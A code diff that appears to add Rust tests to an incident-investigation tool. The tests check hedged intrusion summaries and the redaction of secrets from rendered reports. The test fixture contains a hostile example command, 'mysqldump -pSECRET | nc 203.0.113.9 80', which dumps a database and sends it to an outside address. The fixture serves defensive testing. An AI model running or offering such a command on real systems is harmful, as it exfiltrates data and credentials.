@@ -441,3 +441,49 @@ fn alarm_names_a_login_before_later_refused_ones() {
     let alarm = incident.alarms()[0].plain();
     assert!(alarm.contains("logged in as"), "{alarm}");
 }
+
+/// The unfinished report of an inferred intrusion through a service. Its step is that of a released version.
+fn traced_report() -> Report {
+    let (time, command) = ("2026-03-01T03:00:00Z", "mysqldump -pSECRET | nc 203.0.113.9 80");
+    let step = json!({
+        "id": "a", "time": time, "host": "db", "text": format!("ran `{command}`"), "certainty": "inferred",
+        "source": "journal", "record": format!("sudo as=root: {command}"), "signs": ["collects_data"],
+    });
+    let story = json!({
+        "steps": [step], "entry": step, "done": true, "questions": [], "verdict": "intrusion", "summary": "",
+        "hosts": ["db"], "credentials": [], "sources": [], "truncated": false,
+        "visits": [{"host": "db", "access": "service", "began": time, "ended": time, "certainty": "inferred"}],
+        "indicators": [{"kind": "address", "value": "203.0.113.9", "certainty": "inferred"}],
+        "trail_ends": [{"code": "candidates", "text": "192.0.2.7"}, {"code": "no_origin", "text": "`job SECRET`"}],
+    });
+    let mut report = Report::new(&State::default(), &Incident::default(), None);
+    report.attack_mut().story = Some(serde_json::from_value(story).unwrap());
+    report
+}
+
+#[test]
+fn summary_states_no_guess_as_a_fact_and_has_no_arguments() {
+    let summary = traced_report().incident.summary();
+    let text = String::from_iter(summary.iter().map(|(_, text)| text.plain()));
+    for part in [
+        "probably got into db, through a service.",
+        "The intruder probably reached db. They were probably root on db.",
+        "They probably packed files or dumped a database on db. The data was probably sent to 203.0.113.9.",
+        "they are not blamed: \"192.0.2.7\".",
+        "The picture has gaps: \"`job ...`\".",
+    ] {
+        assert!(text.contains(part), "{part}: {text}");
+    }
+}
+
+#[test]
+fn report_without_arguments_keeps_its_summary() {
+    let (whole, mut hidden) = (traced_report().finish(), traced_report());
+    hidden.hide_arguments();
+    let hidden = hidden.finish();
+    assert_eq!(hidden.incident.summary(), whole.incident.summary());
+    for (report, has_secret) in [(whole, true), (hidden, false)] {
+        assert_eq!(report.render(Format::Html, &[]).contains("SECRET"), has_secret);
+        assert_eq!(json!(report.incident).to_string().contains("SECRET"), has_secret);
+    }
+}
